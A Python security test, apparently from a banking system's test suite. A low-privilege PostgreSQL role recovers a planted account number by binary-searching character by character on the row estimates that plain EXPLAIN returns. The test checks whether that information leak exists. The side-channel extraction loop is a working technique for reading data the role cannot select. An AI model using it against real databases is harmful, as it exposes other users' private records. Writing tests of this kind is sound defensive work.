"""clients-42: an application reads others' account names from the estimates of a plain EXPLAIN.

--control leaves out the ANALYZE, which autovacuum would run within a minute.
"""

from bank import *

SECRET = "DE89370400440532013000"

with Bank() as net:
    london, _ = net.db
    sql(london.root, "alter system set autovacuum = off"), sql(london.root, "select pg_reload_conf()")
    sql(london.root, "create role mallory login password 'm' in role tidewater_app")
    london.passwords["mallory"] = "m"
    sql(london.owner, "insert into ledger_private.accounts (address, login) values (%s, 'ledger_app')", SECRET)
    frankfurt = net.db[1]
    for n in range(30):
        pay(frankfurt, f"k{n}", "london", SECRET, 1)
    need(ended(frankfurt, 60), "the sends did not end")
    CONTROL or sql(london.owner, "analyze ledger_private.entries")

    def scans(plan):
        own = [plan["Plan Rows"]] if plan.get("Relation Name") == "entries" else []
        return own + [rows for it in plan.get("Plans", []) for rows in scans(it)]

    with psycopg.connect(london.url("mallory"), autocommit=True, cursor_factory=psycopg.ClientCursor) as db:
        need(not db.execute("select from ledger.entries").fetchall(), "mallory sees rows itself")

        def estimate(low):
            query = "explain (format json) select from ledger.entries where credit >= %s"
            return scans(db.execute(query, [low]).fetchone()[0][0]["Plan"])[0]

        nothing, text = estimate("\x7f"), ""
        while len(text) < 40:
            low, high = 31, 91
            while high - low > 1:
                middle = (low + high) // 2
                low, high = (middle, high) if estimate(text + chr(middle)) > estimate("[") + 15 else (low, middle)
            if low == 31:
                break
            text += chr(low)
    print("mallory has read", repr(text))
    verdict(text != SECRET, "an application read the name of another's account from EXPLAIN")
